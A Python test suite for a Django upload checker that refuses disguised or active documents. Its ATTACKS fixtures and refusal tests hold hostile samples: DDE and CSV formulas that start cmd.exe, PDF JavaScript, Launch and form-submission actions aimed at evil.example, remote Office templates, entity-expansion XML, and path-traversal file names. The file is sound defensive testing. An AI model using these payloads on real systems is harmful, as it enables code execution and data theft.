"""A file is taken if its name, its first bytes and what it holds agree, and if nothing in it runs or is fetched from
elsewhere when someone opens it."""

import io
import zipfile
import zlib
from unittest.mock import Mock
from xml.parsers import expat

import pytest
from django.core.exceptions import ValidationError
from pypdf import PdfWriter

from documents import uploads
from tests.documents.files import (
    EXE,
    JPG,
    ODT,
    OLE,
    PDF,
    PNG,
    WITH_PASSWORD,
    WORD,
    checked,
    docx,
    field,
    ods,
    odt,
    open_document,
    package,
    packed_pdf,
    pdf,
    pptx,
    relation,
    upload,
    xlsx,
)

SCRIPT = b"<</S /JavaScript /JS (app.alert\\(1\\))>>"
OPENS = b"<</Type /Catalog /OpenAction 2 0 R>>"
MACRO_SHEET = '<Types><Override PartName="/a.xml" ContentType="application/vnd.ms-excel.macrosheet+xml"/></Types>'

ATTACKS = {
    "macros under another name": ("minutes.docx", docx(parts={"word/theme/colours.xml": OLE})),
    "a macro-enabled content type": ("minutes.docx", docx(kind=WORD.replace("document.main", "macroEnabled.main"))),
    "old Excel macros": ("sums.xlsx", package({"[Content_Types].xml": MACRO_SHEET, "xl/workbook.xml": "<x/>"})),
    "more parts than anyone can read": (
        "minutes.docx",
        docx(parts={f"word/{number}.txt": "" for number in range(uploads.MOST_PARTS)}),
    ),
    "entities, which make a short text long": (
        "minutes.docx",
        docx(parts={"word/text.dat": '<!DOCTYPE w [<!ENTITY a "<p/><p/>">]><w>&a;&a;</w>'}),
    ),
    "default attributes, which do the same": (
        "minutes.docx",
        docx(parts={"word/a.xml": '<!DOCTYPE w [<!ATTLIST p a CDATA "1" b CDATA "2">]><w><p/><p/></w>'}),
    ),
    "a long namespace, which does too": ("minutes.docx", docx(parts={"word/a.xml": f'<w xmlns="{"u" * 301}"/>'})),
    "an entity from elsewhere": ("minutes.docx", docx(parts={"word/a.xml": '<!DOCTYPE w SYSTEM "a.dtd"><w>&a;</w>'})),
    "a remote template": ("minutes.docx", docx(relation=relation("attachedTemplate", "https://evil.example/a.dotm"))),
    "a template on another computer": (
        "minutes.docx",
        docx(relation=relation("attachedTemplate", "file://///evil.example/share/a.dotm")),
    ),
    "a remote picture": ("minutes.docx", docx(relation=relation("image", "https://evil.example/seen.png"))),
    "an object of another program": ("minutes.docx", docx(parts={"word/embeddings/sheet.bin": OLE})),
    "macros in a document inside": (
        "minutes.docx",
        docx(parts={"word/embeddings/inner.docx": docx(parts={"word/a.xml": OLE})}),
    ),
    "a remote sheet": (
        "sums.xlsx",
        package(
            {
                "xl/workbook.xml": "<x/>",
                "xl/externalLinks/_rels/1.xml.rels": f"<Relationships>{relation('externalLinkPath', 'https://evil.example/a.xlsx')}</Relationships>",
            }
        ),
    ),
    "a field that starts a program": ("minutes.docx", field(r'DDEAUTO c:\\windows\\system32\\cmd.exe "/k calc.exe"')),
    "the same in pieces": ("minutes.docx", field(" d", "de", ' cmd "/c calc"')),
    "the same in a text that is not called XML": (
        "minutes.docx",
        docx(parts={"word/text.dat": '<w:fldSimple xmlns:w="urn:w" w:instr="DDE cmd"/>'}),
    ),
    "a field with a remote picture": ("minutes.docx", field(' INCLUDEPICTURE "https://evil.example/seen.png" \\d ')),
    "a field with a remote text": ("minutes.docx", field(r' INCLUDETEXT "\\\\evil.example\\share\\a.docx" ')),
    "a slide that starts a program": ("talk.pptx", pptx("ppaction://program")),
    "a workbook with a connection": ("sums.xlsx", xlsx("connections")),
    "a workbook with a query": ("sums.xlsx", xlsx("queryTable")),
    "a workbook that reads another": ("sums.xlsx", xlsx("externalLink")),
    "a remote OpenDocument picture": (
        "minutes.odt",
        open_document('<draw:image xlink:href="https://evil.example/seen.png"/>'),
    ),
    "an OpenDocument picture on another computer": (
        "minutes.odt",
        open_document('<draw:image xlink:href="//evil.example/share/seen.png"/>'),
    ),
    "an OpenDocument file that does something when it opens": (
        "minutes.odt",
        open_document(
            '<script:event-listener script:event-name="dom:load" xlink:href="vnd.sun.star.script:Tools.Misc.X"/>'
        ),
    ),
    "an OpenDocument formula that starts a program": ("sums.ods", ods('of:=DDE("cmd";"/c calc";"x")')),
    "an OpenDocument formula that reads a remote file": (
        "sums.ods",
        ods("of:=['https://evil.example/a.ods'#$Sheet1.A1]"),
    ),
    "a CSV formula that starts a program": ("sums.csv", b"Name,Sum\r\n=cmd|'/c calc'!A0,1\r\n"),
    "the same after a sum": ("sums.csv", b'Name;Sum\r\n"-2+3+cmd|\' /C ""calc""\'!D2";1\r\n'),
    "OpenDocument macros": ("minutes.odt", odt({"Basic/Standard/Module1.xml": "<x/>"})),
    "an OpenDocument script": ("minutes.odt", odt({"Scripts/python/run.py": "print()"})),
    "a PDF with JavaScript": ("minutes.pdf", pdf(OPENS, SCRIPT)),
    "a PDF with JavaScript written otherwise": ("minutes.pdf", pdf(OPENS, SCRIPT.replace(b"/Java", b"/J#61va"))),
    "a PDF with packed JavaScript": ("minutes.pdf", packed_pdf(SCRIPT)),
    "the same with a wrong list of objects": ("minutes.pdf", packed_pdf(SCRIPT, startxref=5)),
    "a PDF with JavaScript before a null": ("minutes.pdf", pdf(OPENS, SCRIPT.replace(b"Script ", b"Script\0"))),
    "a PDF that sends what is typed": ("minutes.pdf", pdf(OPENS, b"<</S /SubmitForm /F (https://evil.example/)>>")),
    "a PDF that reads a file": ("minutes.pdf", pdf(OPENS, b"<</S /ImportData /F (a.fdf)>>")),
    "a PDF that opens a file elsewhere": ("minutes.pdf", pdf(OPENS, b"<</S /GoToR /F (//evil.example/a.pdf)>>")),
    "a PDF that starts a program": ("minutes.pdf", pdf(OPENS, b"<</S /Launch /F (cmd.exe)>>")),
    "a PDF with another file in it": ("minutes.pdf", pdf(OPENS, b"<</Type /EmbeddedFile /Length 0>>")),
}
HARMLESS = {
    "a document with a link": ("minutes.docx", docx(relation=relation("hyperlink", "https://www.gov.uk/"))),
    "a document with fields": ("minutes.docx", field(' HYPERLINK "https://www.gov.uk/dde" ')),
    "a pasted picture": ("minutes.docx", field(' INCLUDEPICTURE "/var/folders/T/page1image1" \\* MERGEFORMATINET ')),
    "slides with a link": ("talk.pptx", pptx("ppaction://hlinksldjump")),
    "a workbook with a table": ("sums.xlsx", xlsx("table")),
    "an OpenDocument file with a link and a picture": (
        "minutes.odt",
        open_document('<text:a xlink:href="https://www.gov.uk/"/><draw:image xlink:href="Pictures/1.png"/>'),
    ),
    "a drawing that names its type": (
        "minutes.odt",
        odt({"Pictures/1.svg": '<!DOCTYPE svg PUBLIC "-//W3C//DTD SVG 1.1//EN" "svg11.dtd"><svg/>'}),
    ),
    "an OpenDocument sum": ("sums.ods", ods("of:=SUM([.A1:.A3])")),
    "a CSV file with formulas, minus signs and lines": (
        "sums.csv",
        b"=SUM(A2:A3),-5,- tea | coffee! Please choose\r\n=A1&\"|\"&'Sheet 2'!B1,DDE (Dynamic Data Exchange)\r\n",
    ),
    "a letter made from a template": (
        "letter.docx",
        docx(relation=relation("attachedTemplate", "file:///C:\\Templates\\Letter.dotx")),
    ),
    "a logo pasted from an email": ("letter.docx", docx(relation=relation("image", "cid:image001.png@01D5F28A"))),
    "a chart with its figures": (
        "talk.docx",
        docx(parts={"word/embeddings/sheet.xlsx": package({"xl/a.xml": "<x/>"})}),
    ),
    "an OpenDocument file that could have macros": ("minutes.odt", odt({"Basic/script-lc.xml": "<x/>"})),
    "a PDF": ("minutes.pdf", pdf(b"<</Type /Catalog>>")),
    "a packed PDF": ("minutes.pdf", packed_pdf(b"<</S /URI /URI (https://www.gov.uk/)>>")),
    "text": ("minutes.txt", b"/JavaScript is a language"),
}


def disguised(kind):
    return uploads.DISGUISED.format(ending=kind, kind=kind.upper())


@pytest.mark.parametrize(
    ("name", "content", "content_type"),
    [
        ("Constitution.PDF", PDF, "application/pdf"),
        ("logo.png", PNG, "image/png"),
        ("photo.jpg", JPG, "image/jpeg"),
        ("photo.jpeg", JPG, "image/jpeg"),
        ("minutes.docx", docx(), f"{uploads.OFFICE}.wordprocessingml.document"),
        ("figures.xlsx", xlsx("table"), f"{uploads.OFFICE}.spreadsheetml.sheet"),
        ("talk.pptx", pptx(""), f"{uploads.OFFICE}.presentationml.presentation"),
        ("minutes.odt", odt({}), ODT),
        ("notes.txt", "Déjà vu – 5 €".encode(), "text/plain"),
        ("figures.csv", "School,£\r\nMoss Bank,5\r\n".encode("cp1252"), "text/csv"),
        ("unicode.txt", "Siân – 5 €".encode("utf-16"), "text/plain"),
        ("unicode.csv", "\ufeffSchool,£\r\nGlan-y-Môr,5\r\n".encode("utf-16-be"), "text/csv"),
    ],
    ids=lambda value: value if isinstance(value, str) else "",
)
def test_a_file_that_is_what_it_is_called_is_taken(name, content, content_type):
    assert checked(name, content).content_type == content_type


@pytest.mark.parametrize(
    ("name", "content", "refusal"),
    [
        ("setup.exe", EXE, uploads.UNKNOWN),
        ("page.html", b"<script>alert(1)</script>", uploads.UNKNOWN),
        ("logo.svg", b"<svg/>", uploads.UNKNOWN),
        ("logo.png", b"<svg/>", disguised("png")),
        ("constitution", PDF, uploads.UNKNOWN),
        ("minutes.docm", docx(), uploads.UNKNOWN),
        ("empty.pdf", b"", uploads.EMPTY),
        ("setup.exe.pdf", EXE, disguised("pdf")),
        ("setup.txt", EXE, disguised("txt")),
        ("marked.txt", b"\xff\xfe" + EXE, disguised("txt")),
        ("control.txt", "a\x1bb".encode("utf-16"), disguised("txt")),
        ("little.csv", "\ufeff=cmd|'/c calc'!A0".encode("utf-16-le"), uploads.STARTS),
        ("big.csv", "\ufeff=cmd|'/c calc \u2727'!A0".encode("utf-16-be"), uploads.STARTS),
        ("only-marked.csv", b"\xff\xfe\n=cmd|'/c calc'!A0", uploads.STARTS),
        ("page.png", b"<html>", disguised("png")),
        ("other.docx", package({"anything.txt": "<x/>"}), disguised("docx")),
        ("broken.docx", docx()[:40], disguised("docx")),
        ("minutes.odt", package({"content.xml": "<x/>"}), disguised("odt")),
        ("macros.docx", docx(parts={"word/vbaProject.bin": "<x/>"}), uploads.MACROS),
        ("big.pdf", PDF + bytes(uploads.MOST_BYTES), uploads.TOO_BIG.format(21)),
        ("long.docx", docx(parts={"word/more.xml": f"<x>{' ' * uploads.MOST_XML}</x>"}), uploads.TOO_LONG),
        ("long.pdf", packed_pdf(b" " * uploads.MOST_XML + b"<<>>"), uploads.TOO_LONG),
    ],
    ids=lambda value: value if isinstance(value, str) else "",
)
def test_a_file_that_is_not_is_refused_in_words(name, content, refusal):
    with pytest.raises(ValidationError) as raised:
        checked(name, content)

    assert raised.value.messages == [refusal]


@pytest.mark.parametrize("length", [9, 60])
def test_a_pdf_that_was_cut_off_is_refused(length):
    with pytest.raises(ValidationError, match="The PDF is incomplete"):
        checked("minutes.pdf", pdf(b"<</Type /Catalog>>")[:length])


def test_a_pdf_that_was_cut_off_long_after_an_earlier_end_is_refused():
    with pytest.raises(ValidationError, match="The PDF is incomplete"):
        checked("minutes.pdf", b"%PDF-1.7\nstartxref\n0\n%%EOF\n1 0 obj\n(" + b"Minutes " * 500)


def test_a_pdf_is_refused_if_only_what_was_added_to_it_was_cut_off():
    with pytest.raises(ValidationError, match="The PDF is incomplete"):
        checked("signed.pdf", pdf(b"<</Type /Catalog>>") + b"\n2 0 obj\n<</Type /Sig>>\nendobj\n")


def test_a_pdf_may_have_padding_after_its_end():
    assert checked("scan.pdf", pdf(b"<</Type /Catalog>>") + bytes(4096)).content_type == "application/pdf"


@pytest.mark.parametrize("method", [zipfile.ZIP_DEFLATED, zipfile.ZIP_LZMA, zipfile.ZIP_BZIP2])
def test_a_kind_that_is_not_written_plainly_is_not_believed(method):
    content = io.BytesIO()
    with zipfile.ZipFile(content, "w", method) as file:
        file.writestr(zipfile.ZipInfo("content.xml"), "<x/>")
        file.writestr("mimetype", ODT)
        name = file.getinfo("mimetype")
    broken = bytearray(content.getvalue())
    begins = name.header_offset + 30 + len("mimetype")
    broken[begins : begins + name.compress_size] = b"\xff" * name.compress_size

    with pytest.raises(ValidationError, match="is not a ODT file"):
        checked("minutes.odt", bytes(broken))


@pytest.mark.parametrize("method", [zipfile.ZIP_DEFLATED, zipfile.ZIP_LZMA, zipfile.ZIP_BZIP2])
def test_a_part_that_cannot_be_unpacked_is_refused_in_words(method):
    content = io.BytesIO(docx())
    with zipfile.ZipFile(content, "a", method) as file:
        file.writestr("word/notes.xml", "<x/>" * 100)
        part = file.getinfo("word/notes.xml")
    broken = bytearray(content.getvalue())
    begins = part.header_offset + 30 + len(part.filename) + 4
    broken[begins : begins + 10] = b"\xff" * 10

    with pytest.raises(ValidationError, match="is not a DOCX file"):
        checked("minutes.docx", bytes(broken))


@pytest.mark.parametrize("file", ATTACKS.values(), ids=ATTACKS)
def test_a_file_that_does_something_is_refused(file):
    with pytest.raises(ValidationError):
        checked(*file)


@pytest.mark.parametrize("file", HARMLESS.values(), ids=HARMLESS)
def test_a_file_to_read_is_taken(file):
    assert checked(*file)


@pytest.mark.parametrize(
    ("typed", "kept"),
    [
        ("Constitution 2026.pdf", "Constitution 2026.pdf"),
        ("../../etc/passwd.txt", "passwd.txt"),
        ("C:\\Users\\Head\\minutes.DOCX", "minutes.docx"),
        ("in\u202evoice\u202cfdp.pdf", "invoicefdp.pdf"),
        ('a"b<c>:d|e?.pdf', "abcde.pdf"),
        ("line\r\nSet-Cookie: x.pdf", "lineSet-Cookie x.pdf"),
        (".pdf", "document.pdf"),
        ("y" * 300 + ".pdf", "y" * 100 + ".pdf"),
    ],
)
def test_names_are_cleaned(typed, kept):
    assert uploads.clean_name(typed) == kept


def test_a_document_in_an_unknown_encoding_is_refused_kindly():
    content = docx(parts={"word/document.xml": '<?xml version="1.0" encoding="ANSI-X"?><w/>'})

    with pytest.raises(ValidationError) as refusal:
        checked("minutes.docx", content)

    assert refusal.value.messages == [disguised("docx")]


def test_a_part_whose_compression_has_no_limit_is_refused():
    content = io.BytesIO(docx())
    with zipfile.ZipFile(content, "a", zipfile.ZIP_BZIP2) as file:
        file.writestr("word/notes.xml", "<x/>")

    with pytest.raises(ValidationError, match="is not a DOCX file"):
        checked("minutes.docx", content.getvalue())


def test_a_part_cannot_escape_the_check_by_using_up_its_memory():
    problem = expat.ExpatError()  # a real one can't be had reliably: Python often runs out first
    problem.code = expat.errors.codes[expat.errors.XML_ERROR_NO_MEMORY]

    with pytest.raises(MemoryError):
        uploads._XMLReader().read(Mock(**{"read.side_effect": problem}), is_xml=False)


def test_a_file_whose_check_takes_too_long_is_refused(monkeypatch):
    monkeypatch.setattr(uploads, "MOST_SECONDS", 1)
    content = docx(parts={f"word/{number}.dat": f"<x>{'<a/>' * 200_000}<<" for number in range(50)})

    with pytest.raises(ValidationError, match="too long to be checked"):
        uploads.check(upload("minutes.docx", content))


@pytest.mark.parametrize(
    ("begins", "refusal"),
    [
        (b"obj\n<</Filter/FlateDecode", uploads.SCRIPTS),
        (b"%\nobj %\n<</Filter/FlateDecode", uploads.SCRIPTS),
        (b"obj\n<</Filter/FlateDecode/X(9 0 obj 1 )", uploads.SCRIPTS),
        (b"obj\n<</Filter/FlateDecode/DP<<>>", uploads.UNUSUAL_PDF),
        (b"obj\n<</F/FlateDecode", uploads.UNUSUAL_PDF),
        (b"obj\n<</Filter[]/Filter/FlateDecode", uploads.UNUSUAL_PDF),
    ],
)
def test_a_script_cant_hide_in_a_stream_that_a_pdf_does_not_list(begins, refusal):
    script = zlib.compress(b"98 0 <</S/JavaScript>>" + b" " * 100)
    head = b"\n99 0 %s/N 1/First 5/Length %d>>stream\n" % (begins, len(script))
    harmless = packed_pdf(b"<<>>")
    uploads.check(upload("paper.pdf", harmless))
    content = harmless.replace(b"startxref", head + script + b"\nendstream\nendobj\nstartxref")
    assert b"JavaScript" not in content

    with pytest.raises(ValidationError, match=refusal):
        uploads.check(upload("paper.pdf", content))


def test_a_pdf_that_does_not_say_what_its_streams_are_is_refused():
    content = packed_pdf(SCRIPT + b" " * 100).replace(b"/ObjStm", b"/Others").replace(b"/XRef", b"/List")

    with pytest.raises(ValidationError):
        uploads.check(upload("paper.pdf", content))


def test_an_encrypted_pdf_is_taken_unless_it_has_a_stream_that_it_does_not_list():
    writer, file = PdfWriter(), io.BytesIO()
    writer.encrypt("", "owner")
    writer.write(file)
    uploads.check(upload("paper.pdf", file.getvalue()))
    unlisted = b"\n99 0 obj\n<</N 1/First 5/Length 6>>stream\nsecret\nendstream\nendobj\nstartxref"

    with pytest.raises(ValidationError, match=uploads.UNUSUAL_PDF):
        uploads.check(upload("paper.pdf", file.getvalue().replace(b"startxref", unlisted)))


def test_an_office_file_with_a_password_is_refused_for_that_reason():
    with pytest.raises(ValidationError, match="The file needs a password"):
        checked("minutes.docx", WITH_PASSWORD)
